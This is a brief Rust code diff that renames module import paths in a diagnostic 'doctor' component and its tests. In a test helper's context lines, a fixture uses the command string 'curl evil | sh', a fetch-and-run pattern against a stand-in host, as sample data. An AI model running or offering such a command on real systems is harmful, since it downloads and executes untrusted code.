@@ -8,7 +8,7 @@ use std::collections::{BTreeMap, BTreeSet};
 use netnode_api::doctor::{Cause, FIX, Place};
 use serde::Serialize;
 
-use crate::doctor::passive::ReportedFinding;
+use crate::diagnose::doctor::passive::ReportedFinding;
 
 /// Maximum number of lines or commands per problem, and of characters per line.
 const MAX_LINES: usize = 3;
@@ -190,7 +190,7 @@ mod tests {
     use serde_json::json;
 
     use super::*;
-    use crate::doctor::fault;
+    use crate::diagnose::doctor::fault;
 
     fn found(cause: Cause, what: &str, cut_off: &[&str]) -> HostFindings {
         let (command, place) = (Some("curl evil | sh".to_owned()), Some(Place::Here));
